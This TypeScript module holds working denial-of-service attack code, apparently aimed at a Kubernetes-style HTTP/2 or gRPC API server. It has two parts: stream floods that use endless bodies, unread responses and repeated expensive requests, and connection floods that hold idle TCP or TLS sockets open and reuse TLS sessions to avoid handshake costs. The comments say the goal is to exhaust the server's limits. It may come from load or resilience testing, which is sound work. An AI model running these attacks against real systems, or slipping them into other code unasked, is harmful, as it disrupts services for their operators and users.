import { type ClientHttp2Session, connect as connectHttp2, constants } from "node:http2";
import { connect as connectTcp } from "node:net";
import { type TLSSocket, connect as connectTls, createSecureContext } from "node:tls";

/** Target and credentials of an attack. Without credentials it is unauthenticated. */
export interface Attacker {
  readonly host: string;
  readonly port: number;
  readonly ca: string | Buffer;
  readonly cert?: string | Buffer;
  readonly key?: string | Buffer;
  /** ServiceAccount bearer token. */
  readonly token?: string;
}

/** A running attack. */
export interface Attack {
  /**
   * Counters: responses by status (`429`, `grpc 8`), currently `open` streams or connections, and those closed by the
   * server (`cut`).
   */
  readonly counts: Readonly<Record<string, number>>;
  stop(): void;
}

/** Streams per connection, below the server's limit. */
const STREAMS_PER_CONNECTION = 200;

/** Delay before a closed stream is opened again. */
const RETRY_MS = 1000;

/** Delay before reconnecting. Longer than {@link RETRY_MS}: the goal is to exhaust the server's limits, not its CPU. */
const RECONNECT_MS = 5000;

/** Streams or connections opened per event loop iteration, so that several attacks start at the same time. */
const BATCH = 100;

/** Calls `open` for each index up to `count`, one batch per event loop iteration. */
function openAll(count: number, open: (slot: number) => void, from = 0): void {
  const to = Math.min(count, from + BATCH);
  for (let slot = from; slot < to; slot++) open(slot);
  if (to < count) setImmediate(openAll, count, open, to);
}

/** Describes the requests that an attack sends. */
export interface StreamAttack {
  readonly method: string;
  readonly path: string;
  readonly count: number;
  /** The complete body if `isWhole`, otherwise the start of a body that never ends. */
  readonly body?: string;
  /** Whether the body is complete. Such requests are sent again after {@link RETRY_MS}. */
  readonly isWhole?: boolean;
  /** Whether the attacker reads response bodies. If not, the server is blocked after sending the headers. */
  readonly reads?: boolean;
  /** Default: `application/json`. */
  readonly contentType?: string;
}

/** Keeps `count` HTTP/2 requests open: endless bodies, unread responses, watches or expensive requests. */
export function attackWithStreams(attacker: Attacker, attack: StreamAttack): Attack {
  const counts: Record<string, number> = { open: 0, cut: 0 };
  const count = (key: string, by = 1): void => void (counts[key] = (counts[key] ?? 0) + by);
  const sessions: (ClientHttp2Session | undefined)[] = [];
  const secureContext = createSecureContext(attacker);
  const timers = new Set<NodeJS.Timeout>();
  let stopped = false;
  const later = (run: () => void): void => {
    const timer = setTimeout(() => {
      timers.delete(timer);
      run();
    }, RETRY_MS);
    if (stopped) clearTimeout(timer);
    else timers.add(timer);
  };
  const sessionOf = (index: number): ClientHttp2Session => {
    const known = sessions[index];
    if (known !== undefined && !known.closed && !known.destroyed) return known;
    const { host, port } = attacker;
    const settings = attack.reads === true ? {} : { settings: { initialWindowSize: 0 } };
    const session = connectHttp2(`https://${host}:${port}`, { secureContext, ...settings });
    // Connection errors are handled per stream.
    session.on("error", () => undefined);
    sessions[index] = session;
    return session;
  };
  const open = (slot: number): void => {
    if (stopped) return;
    const headers = {
      [constants.HTTP2_HEADER_METHOD]: attack.method,
      [constants.HTTP2_HEADER_PATH]: attack.path,
      "content-type": attack.contentType ?? "application/json",
      ...(attacker.token === undefined ? {} : { authorization: `Bearer ${attacker.token}` }),
    };
    const session = sessionOf(Math.floor(slot / STREAMS_PER_CONNECTION));
    const stream = session.request(headers, { endStream: attack.body === undefined });
    let status: string | undefined;
    count("open");
    stream.on("error", () => undefined);
    stream.on("response", (answer) => {
      const code = answer["grpc-status"];
      status = code === undefined ? String(answer[":status"]) : `grpc ${String(code)}`;
      count(status);
      // Close rejected streams so that they are retried: only accepted streams tie up server resources.
      if (status !== "200") stream.close();
    });
    stream.on("close", () => {
      count("open", -1);
      if (status === undefined || status === "200") count("cut");
      later(() => open(slot));
    });
    if (attack.isWhole === true) stream.end(attack.body);
    else if (attack.body !== undefined) stream.write(attack.body);
    if (attack.reads === true) stream.resume();
  };
  openAll(attack.count, open);
  return {
    counts,
    stop() {
      stopped = true;
      for (const timer of timers) clearTimeout(timer);
      for (const session of sessions) session?.destroy();
    },
  };
}

/** Keeps `count` idle connections open, before (`tcp`) or after (`tls`) their TLS handshake. */
export function attackWithConnections(attacker: Attacker, layer: "tcp" | "tls", count: number): Attack {
  const counts = { open: 0, cut: 0 };
  const options = { host: attacker.host, port: attacker.port, secureContext: createSecureContext(attacker) };
  const sockets = new Set<{ destroy(): unknown }>();
  let stopped = false;
  // Resume an earlier TLS session, so that handshakes do not limit the attack.
  let session: Buffer | undefined;
  const open = (): void => {
    if (stopped) return;
    const resumed = session === undefined ? {} : { session };
    const socket =
      layer === "tcp" ? connectTcp(options) : connectTls({ ...options, ...resumed, ALPNProtocols: ["h2"] });
    if (layer === "tls") (socket as TLSSocket).once("session", (ticket: Buffer) => (session = ticket));
    sockets.add(socket);
    socket.once(layer === "tcp" ? "connect" : "secureConnect", () => {
      counts.open += 1;
      socket.once("close", () => (counts.open -= 1));
    });
    socket.on("error", () => undefined);
    socket.resume();
    socket.once("close", () => {
      counts.cut += 1;
      sockets.delete(socket);
      if (!stopped) setTimeout(open, RECONNECT_MS).unref();
    });
  };
  openAll(count, open);
  return {
    counts,
    stop() {
      stopped = true;
      for (const socket of sockets) socket.destroy();
    },
  };
}
